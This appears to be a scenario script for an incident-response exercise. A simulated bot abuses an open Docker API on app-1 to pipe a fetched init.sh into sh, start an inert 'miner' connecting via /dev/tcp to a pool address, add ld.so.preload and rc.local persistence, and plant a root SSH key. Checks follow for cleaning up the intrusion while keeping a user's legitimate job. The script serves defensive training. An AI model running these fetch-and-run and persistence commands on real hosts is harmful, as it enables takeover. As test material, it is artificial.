# A bot uses the open port of the container engine on app-1 to leave a miner, a preloaded library and a key, while Ben starts a job through the same engine.
# After reports of miners on open Docker ports. The miner is only `sleep`, and the library is a copy of an empty one of Debian.
FROM=203.0.113.120 FILES=203.0.113.121 POOL=203.0.113.122 NEST=/var/tmp/.sys LIBRARY=/usr/local/lib/libsystem.so KEYS=/root/.ssh/authorized_keys2
joins $FROM
server $FILES
holds $POOL 3333
inert kswapd0
cp "$IMAGE_ROOT/usr/lib/x86_64-linux-gnu/libdl.so.2" "$LAB/outside/libsystem.so"
new_key bot root@localhost
service app-1 dockerd root "${IP[app-1]}" 2375
on app-1 "printf '%s\n' '#!/bin/sh' 'mkdir -p /run/shop' >/etc/rc.local; chmod 755 /etc/rc.local; install -D /dev/stdin /opt/jobs/import-prices" <<'SCRIPT'
#!/bin/sh
while sleep 10; do date >/var/log/import-prices.log; done
SCRIPT
cat >"$LAB/outside/start" <<SCRIPT
#!/bin/bash
pgrep -x kswapd0 >/dev/null || setsid -f $NEST/kswapd0 99999 3<>/dev/tcp/$POOL/3333 </dev/null >/dev/null 2>&1
SCRIPT
cat >"$LAB/outside/init.sh" <<SCRIPT
mkdir $NEST; for f in kswapd0 start; do curl -so $NEST/\$f http://$FILES:8080/\$f; chmod +x $NEST/\$f; done
$NEST/start
echo '$NEST/start' >>/etc/rc.local
curl -so $LIBRARY http://$FILES:8080/libsystem.so; echo $LIBRARY >/etc/ld.so.preload
echo '$(cat "$LAB/keys/bot.pub")' >$KEYS
SCRIPT
engine() { desk curl -fsm 60 --interface "$LAPTOP" --data-binary "run $1" "http://${IP[app-1]}:2375/containers/create" >/dev/null; }
settle engine 'ls /opt/jobs'

entry app-1 $FROM dockerd dockerd.service
reached app-1

step app-1 root no "$FROM|uname|nproc" "$FROM asks the engine about the host"
lasting app-1 "$FROM|$FILES|$POOL|kswapd0|/\.sys\b|libsystem\.so"
post $FROM app-1 :2375/containers/create 'run uname -a; nproc' >/dev/null
close
engine 'setsid -f /opt/jobs/import-prices </dev/null >/dev/null 2>&1'
step app-1 root no "init\.sh|$FILES" "has it run a script from $FILES"
post $FROM app-1 :2375/containers/create "run curl -s http://$FILES:8080/init.sh | sh" >/dev/null
also app-1 root yes "$(started kswapd0 $POOL)" "which starts a miner, connected to $POOL"
also app-1 root yes 'rc\.local' "adds a line to /etc/rc.local"
also app-1 root yes 'ld\.so\.preload|libsystem\.so' "has each program load a library"
also app-1 root yes 'authorized_keys2|root@localhost' "leaves a key for root in authorized_keys2"
PATIENCE=20 soon has_process app-1 $NEST/kswapd0
sleep "$PAUSE"
sits ben app-1
works "echo 'setsid -f /opt/jobs/import-prices' | sudo tee -a /etc/rc.local"
works 'tail /var/log/import-prices.log'
leaves
alert app-1 "Connection to a mining pool"

their_addresses $FROM $FILES $POOL
way app-1 process $NEST/kswapd0
way app-1 line /etc/rc.local $NEST/start or file $NEST/start or file $NEST/kswapd0
left app-1 file $NEST/
way app-1 line /etc/ld.so.preload $LIBRARY or file /etc/ld.so.preload or file $LIBRARY
# Before the response, `key_opens` would read only authorized_keys.
way app-1 key "$(fingerprint bot)" or line $KEYS "$(key_text bot)" or file $KEYS -- \
  eval "if [ -e $LAB/responded ]; then key_opens app-1 root bot; else has_line app-1 $KEYS $(key_text bot); fi"
way app-1 manual "the engine's port is open to anybody"
keeps "Ben's running import" has_process app-1 /opt/jobs/import-prices
keeps "the import's program" has_file app-1 /opt/jobs/import-prices
keeps "the old line in rc.local" has_line app-1 /etc/rc.local /run/shop
keeps "Ben's line in rc.local" has_line app-1 /etc/rc.local import-prices
